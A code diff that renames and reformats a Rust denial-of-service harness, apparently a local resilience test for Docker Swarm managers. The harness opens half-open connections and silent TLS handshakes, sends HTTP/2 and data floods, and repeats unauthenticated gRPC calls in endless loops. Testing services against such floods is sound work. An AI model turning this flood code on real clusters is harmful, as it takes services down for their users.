@@ -17,13 +17,13 @@ use tonic::client::Grpc;
 use tonic::codegen::http::uri::PathAndQuery;
 use tonic::{Code, Request};
 
-use crate::http2::{PREFACE, floods, frame, pour};
+use crate::http2::{PREFACE, flood_with_data, floods, frame};
 use crate::node::Node;
 use crate::wire::Bytes;
 
 /// The calls that need no certificate. One returns the root CA, and the other needs consensus among
 /// the managers.
-pub const ANSWERED: [&str; 2] = [
+pub const UNAUTHENTICATED_CALLS: [&str; 2] = [
     "/docker.swarmkit.v1.CA/GetRootCACertificate",
     "/docker.swarmkit.v1.NodeCA/NodeCertificateStatus",
 ];
@@ -36,7 +36,7 @@ const SILENT: u16 = 30;
 /// The delay between attempts.
 const PAUSE: Duration = Duration::from_millis(10);
 /// The timeout for connecting and for the handshake.
-const PATIENCE: Duration = Duration::from_secs(5);
+const HANDSHAKE_TIMEOUT: Duration = Duration::from_secs(5);
 
 /// An attacker with a loopback address that no node uses.
 #[derive(Clone, Copy, Debug)]
@@ -50,19 +50,20 @@ impl Stranger {
     }
 
     /// Connects without sending anything.
-    pub async fn knock(self, addr: SocketAddr) -> io::Result<TcpStream> {
+    pub async fn connect(self, addr: SocketAddr) -> io::Result<TcpStream> {
         let socket = TcpSocket::new_v4()?;
         socket.bind(SocketAddr::new(self.0, 0))?;
-        timeout(PATIENCE, socket.connect(addr)).await?
+        timeout(HANDSHAKE_TIMEOUT, socket.connect(addr)).await?
     }
 
     /// Completes a TLS handshake without a client certificate, and sends nothing more. The server
     /// name routes the connection to the leader.
-    pub async fn shake(self, addr: SocketAddr) -> io::Result<TlsStream<TcpStream>> {
-        let stream = self.knock(addr).await?;
-        let connector = TlsConnector::from(first_contact().expect("the TLS configuration should be valid"));
+    pub async fn handshake(self, addr: SocketAddr) -> io::Result<TlsStream<TcpStream>> {
+        let stream = self.connect(addr).await?;
+        let connector =
+            TlsConnector::from(first_contact().expect("the TLS configuration should be valid"));
         let name = ServerName::try_from("swarm-manager").expect("the server name is valid");
-        timeout(PATIENCE, connector.connect(name, stream)).await?
+        timeout(HANDSHAKE_TIMEOUT, connector.connect(name, stream)).await?
     }
 }
 
@@ -72,21 +73,21 @@ impl Stranger {
 pub async fn attack(addr: SocketAddr) {
     let mut attacks = JoinSet::new();
     for number in 0..HALF_OPEN {
-        attacks.spawn_local(again(async move || {
-            let mut stream = Stranger::new(number).knock(addr).await?;
+        attacks.spawn_local(repeat_forever(async move || {
+            let mut stream = Stranger::new(number).connect(addr).await?;
             stream.read_u8().await
         }));
     }
     for number in 0..SILENT {
-        attacks.spawn_local(again(async move || {
-            let mut stream = Stranger::new(number).shake(addr).await?;
+        attacks.spawn_local(repeat_forever(async move || {
+            let mut stream = Stranger::new(number).handshake(addr).await?;
             stream.read_u8().await
         }));
     }
     for flood in 0..floods().len() {
-        attacks.spawn_local(again(async move || {
+        attacks.spawn_local(repeat_forever(async move || {
             let (_, first, next) = &floods()[flood];
-            let mut stream = Stranger::new(1).shake(addr).await?;
+            let mut stream = Stranger::new(1).handshake(addr).await?;
             stream.write_all(&[PREFACE, &frame(4, 0, 0, &[]), first].concat()).await?;
             for count in 0.. {
                 stream.write_all(&next(count)).await?;
@@ -94,18 +95,18 @@ pub async fn attack(addr: SocketAddr) {
             Ok(0)
         }));
     }
-    attacks.spawn_local(again(async move || {
-        let stream = Stranger::new(2).shake(addr).await?;
-        Ok(pour(stream, ISSUE, 16, 16 << 20, usize::MAX).await)
+    attacks.spawn_local(repeat_forever(async move || {
+        let stream = Stranger::new(2).handshake(addr).await?;
+        Ok(flood_with_data(stream, ISSUE, 16, 16 << 20, usize::MAX).await)
     }));
-    for path in ANSWERED {
-        attacks.spawn_local(again(async move || ask(addr, path).await));
+    for path in UNAUTHENTICATED_CALLS {
+        attacks.spawn_local(repeat_forever(async move || repeat_call(addr, path).await));
     }
     attacks.join_all().await;
 }
 
 /// Repeats a call until the server becomes unavailable.
-async fn ask(addr: SocketAddr, path: &'static str) -> io::Result<()> {
+async fn repeat_call(addr: SocketAddr, path: &'static str) -> io::Result<()> {
     let config = first_contact().expect("the TLS configuration should be valid");
     let channel = dial_once(config, &addr.to_string(), "swarm-manager").await;
     let channel = channel.map_err(io::Error::other)?;
@@ -120,7 +121,7 @@ async fn ask(addr: SocketAddr, path: &'static str) -> io::Result<()> {
 }
 
 /// Repeats an attack forever, ignoring its result.
-async fn again<T>(mut attack: impl AsyncFnMut() -> io::Result<T>) {
+async fn repeat_forever<T>(mut attack: impl AsyncFnMut() -> io::Result<T>) {
     loop {
         attack().await.ok();
         sleep(PAUSE).await;
@@ -129,12 +130,15 @@ async fn again<T>(mut attack: impl AsyncFnMut() -> io::Result<T>) {
 
 /// Returns the address of a node's port.
 pub fn port(node: &Node) -> SocketAddr {
-    node.address().expect("the node should have an address").parse().expect("the address should be valid")
+    node.address()
+        .expect("the node should have an address")
+        .parse()
+        .expect("the address should be valid")
 }
 
 /// Raises the descriptor limit to at least `count`, for this process and the daemons that it
 /// starts.
-pub fn want_descriptors(count: u64) {
+pub fn raise_descriptor_limit(count: u64) {
     let mut limit = getrlimit(Resource::Nofile);
     limit.current = limit.current.map(|now| now.max(count));
     limit.maximum = limit.maximum.map(|most| most.max(count));
